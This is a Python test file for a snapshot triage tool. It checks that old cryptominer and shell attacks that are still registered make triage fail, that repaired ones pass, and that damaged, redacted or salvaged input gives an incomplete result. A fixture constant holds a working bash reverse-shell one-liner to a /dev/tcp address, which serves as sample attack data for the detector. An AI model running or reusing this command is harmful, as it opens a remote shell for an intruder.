"""When triage is `ok`: old attacks that go on, repairs, and input that could not be read."""

from __future__ import annotations

import json
import shutil
from dataclasses import replace

import pytest

import snapkit
from snapkit.analysis.log import Log
from snapkit.investigate.triage import load_rules, triage
from snapkit.snapshot.series_arguments import SeriesWarning
from tests.cli import run
from tests.conftest import DATA
from tests.investigate.triage.builders import MINER, gone, job, policy, put, restore, snapshots, variable, with_log

SHELL = "bash -i >& /dev/tcp/203.0.113.7/4444 0>&1"
ATTACK, REPAIRED, STOPPED = job(sh=MINER), job(sh="serve"), job(sh=MINER, Stop=True)
OTHER = job("other")
NIGHTLY = {"Type": "batch", "Periodic": {"Enabled": True, "Spec": "0 3 * * *", "SpecType": "cron"}}
ON_DEMAND = {"Type": "batch", "ParameterizedJob": {"Payload": "optional"}}


def periodic_run(status):
    return job("web/periodic-1795489200", sh=MINER, ParentID="web", Type="batch", Status=status)


def dispatched_run(status):
    return job("web/dispatch-1-0a1b2c3d", ParentID="web", Type="batch", Status=status, Meta={"run": MINER})


GOES_ON = {
    "a miner": [ATTACK, OTHER],
    "a shell": [job(sh=SHELL), OTHER],
    "added to an old job": [[REPAIRED, ATTACK], OTHER],
    "a later release": [ATTACK, job(sh=MINER, config={"image": "nginx:1.28"})],
    "one of two attacks removed": [job(sh=f"{MINER}; {SHELL}"), job(sh=SHELL)],
    "started again": [[ATTACK, STOPPED], ATTACK],
    "restored after a purge": [ATTACK, gone(ATTACK), restore(0)],
    "a periodic job": [job(sh=MINER, **NIGHTLY), OTHER],
    "a run of a repaired job": [[job(sh=MINER, **NIGHTLY), periodic_run("running")], job(sh="serve", **NIGHTLY)],
    "a run of a stopped job": [
        [job(sh=MINER, **NIGHTLY), periodic_run("running")],
        job(sh=MINER, Stop=True, **NIGHTLY),
    ],
    "a run without its job": [periodic_run("running"), OTHER],
    "a dispatched run": [[job(**ON_DEMAND), dispatched_run("pending")], OTHER],
}
IS_OVER = {
    "repaired": [ATTACK, REPAIRED],
    "repaired before the first snapshot": [[ATTACK, REPAIRED], OTHER],
    "stopped": [ATTACK, STOPPED],
    "purged": [ATTACK, gone(ATTACK)],
    "a periodic run has ended": [[job(sh=MINER, **NIGHTLY), periodic_run("dead")], job(sh="serve", **NIGHTLY)],
    "a dispatched run has ended": [[job(**ON_DEMAND), dispatched_run("running")], dispatched_run("dead")],
    "another kind of error": [policy("write", name="anonymous"), OTHER],
}


def saved(folder, steps):
    for number, archive in enumerate(snapshots(*steps)):
        (folder / f"{number}.snap").write_bytes(archive)
    return folder


@pytest.mark.essential(cases=1)
@pytest.mark.parametrize("name", GOES_ON)
def test_an_old_attack_that_is_still_registered_fails(name) -> None:
    found = triage(snapshots(*GOES_ON[name]))
    assert (found.ok, found.exit_status, found.to_json()["ok"]) == (False, 1, False)
    assert found.findings[["InBaseline", "Fails"]].to_numpy().tolist()[0] == [True, True]
    assert "is still registered" in found.to_text()
    assert "The exit status is 0" not in found.to_text()


@pytest.mark.parametrize("name", IS_OVER)
def test_an_old_error_that_is_over_is_shown_and_passes(name) -> None:
    found = triage(snapshots(*IS_OVER[name]))
    assert (found.worst, found.ok, found.findings["Fails"].any()) == ("error", True, False)
    assert "The exit status is 0" in found.to_text()
    assert "is still registered" not in found.to_text()


@pytest.mark.parametrize("cleanup", [[gone(ATTACK)], [gone(ATTACK), REPAIRED]])
def test_a_miner_that_a_restore_brings_back_from_before_the_first_snapshot_fails(cleanup) -> None:
    found = triage(snapshots(ATTACK, cleanup, restore(0))[1:])
    assert (found.exit_status, found.finding_list[0].check) == (1, "triage.job-mines")


@pytest.mark.parametrize(("later", "status"), [([REPAIRED], 0), ([STOPPED], 0), ([gone(ATTACK)], 0), ([OTHER], 1)])
def test_a_log_shows_a_repair_after_the_last_snapshot(later, status) -> None:
    series, log = with_log(ATTACK, job("second"), later)
    assert triage(series[:2], log=Log(log._stored, series[:2])).exit_status == status


def test_a_new_error_comes_before_an_old_attack() -> None:
    found = triage(snapshots(job(sh=f"{MINER}; {SHELL}"), job("other", sh=MINER)))
    assert found.findings["Place"].tolist() == ["jobs/default/other", "jobs/default/web"]


def test_an_old_attack_leads_before_a_new_warning(tmp_path) -> None:
    folder = saved(tmp_path, [ATTACK, job("other", config={"privileged": True})])
    found = triage(folder)
    assert found.answer == "Start with finding 1 (error): Job web looks like a cryptominer."
    assert "still registered" in found._repr_html_()
    assert ". Job web looks like a cryptominer." in snapkit.handout(folder).conclusion


@pytest.mark.parametrize(
    ("when", "status"),
    [
        ("'cryptominer' in Indicators", 1),
        ("'script that mines' in New", 1),
        ("'cryptominer' in Indicators and Key != 'default/web'", 0),  # authorized mining
        ("Key = 'default/web'", 0),  # an old error of another kind
    ],
)
def test_the_rules_of_a_user_decide_what_an_attack_is(tmp_path, when, status) -> None:
    keys = {
        "title": "Mining",
        "level": "error",
        "when": when,
        "why": "Cost.",
        "innocent": "Ours.",
        "next": "{show_object}",
    }
    (tmp_path / "own.toml").write_text("\n".join(f"{name} = {json.dumps(value)}" for name, value in keys.items()))
    assert triage(snapshots(ATTACK, OTHER), rules=load_rules(tmp_path)).exit_status == status


def test_a_miner_that_is_only_a_warning_passes() -> None:
    rules = [replace(rule, level="warning") for rule in load_rules() if rule.id == "job-mines"]
    assert triage(snapshots(ATTACK, OTHER), rules=rules).ok


@pytest.mark.essential
def test_the_result_has_no_truth_value() -> None:
    with pytest.raises(TypeError, match=r"`\.ok`"):
        bool(triage(snapshots(OTHER)))


# -- incomplete answers


def assert_incomplete(found, cause) -> None:
    assert (found.ok, found.exit_status, found.to_json()["ok"]) == (False, 2, False)
    assert found.to_text().startswith("Triage is incomplete. It looked for suspicious changes")
    assert found.answer.startswith("Triage is incomplete.")
    assert "incomplete" in found.to_html()
    for output in (found.to_text(), found._repr_html_(), found.to_junit(), found.to_json()["limits"][0]):
        assert cause in output


@pytest.fixture
def damaged_server(tmp_path):
    """Return a data directory whose log has lost the writes of both errors."""
    server = shutil.copytree(DATA / "who-did-it" / "server", tmp_path / "server")
    with (server / "raft" / "raft.db").open("r+b") as file:
        file.seek(77_824)
        file.write(bytes(8_192))
    return server


@pytest.mark.essential
def test_a_damaged_log_makes_the_answer_incomplete(damaged_server) -> None:
    with pytest.warns(SeriesWarning):
        assert_incomplete(triage(DATA / "who-did-it" / "*.snap", log=damaged_server), "The Raft log is damaged.")


@pytest.mark.filterwarnings("ignore::snapkit.snapshot.series_arguments.SeriesWarning")
def test_why_notes_a_damaged_log(damaged_server) -> None:
    note = "The Raft log is damaged, so changes and their authors may be missing."
    for log, has_note in ((damaged_server, True), (DATA / "who-did-it" / "server", False)):
        assert (note in snapkit.why("shop/web", DATA / "who-did-it" / "*.snap", log=log).to_text()) == has_note


def test_the_command_exits_with_2_for_a_damaged_log(damaged_server) -> None:
    for options in ((), ("--json",)):
        assert run("triage", DATA / "who-did-it" / "*.snap", "--log", damaged_server, *options).status == 2


@pytest.mark.essential
@pytest.mark.parametrize(("week", "status"), [("outage", 2), ("intrusion", 1)])
def test_a_backup_that_was_skipped_as_damaged_makes_the_answer_incomplete(tmp_path, week, status) -> None:
    for day in ("monday", "tuesday", "wednesday"):
        shutil.copy(DATA / "nightly" / week / f"{day}.snap", tmp_path)
    damaged = tmp_path / "tuesday.snap"
    damaged.write_bytes(damaged.read_bytes()[:-100])
    with pytest.warns(SeriesWarning), snapkit.Backups(tmp_path) as backups:
        results = triage(backups), backups.triage()
    for found in results:
        assert (found.exit_status, found.unread) == (status, (f"Damaged backups were not examined: {damaged}.",))
        assert found.heading[0].startswith("Triage is incomplete.")


@pytest.mark.essential
@pytest.mark.filterwarnings("ignore::snapkit.snapshot.series_arguments.SeriesWarning")
def test_a_redacted_copy_that_hides_a_miner_is_incomplete(tmp_path) -> None:
    snapkit.redact_snapshot(saved(tmp_path, [ATTACK]) / "0.snap", tmp_path / "copy.snap")
    assert_incomplete(triage(tmp_path / "copy.snap"), "Redacted copies hide commands")


@pytest.mark.essential
@pytest.mark.filterwarnings("ignore::snapkit.snapshot.series_arguments.SeriesWarning")
def test_a_salvaged_copy_is_incomplete(tmp_path) -> None:
    content = (DATA / "nightly" / "outage" / "monday.snap").read_bytes()
    (tmp_path / "cut.snap").write_bytes(content[: len(content) // 2])
    run("verify", tmp_path / "cut.snap", "--salvage", tmp_path / "copy.snap")
    assert_incomplete(triage(tmp_path / "copy.snap"), "Salvaged copies lack records")


@pytest.mark.essential
@pytest.mark.filterwarnings("ignore::snapkit.snapshot.series_arguments.SeriesWarning")
def test_a_file_with_a_second_backup_is_incomplete(tmp_path) -> None:
    (tmp_path / "both.snap").write_bytes(b"".join(snapshots(OTHER, ATTACK)))
    assert_incomplete(triage(tmp_path / "both.snap"), "Only one of several backups")


def test_variables_without_their_key_are_named_as_a_limit() -> None:
    locked = put("variables", Namespace="default", Path="app/kms", KeyID="elsewhere", Data=bytes(40))
    found = triage(snapshots(OTHER, [locked, variable(password="x")]))
    assert found.limits == ("The snapshots lack the root key of 1 variable, so no rule has read the items.",)
    assert found.ok
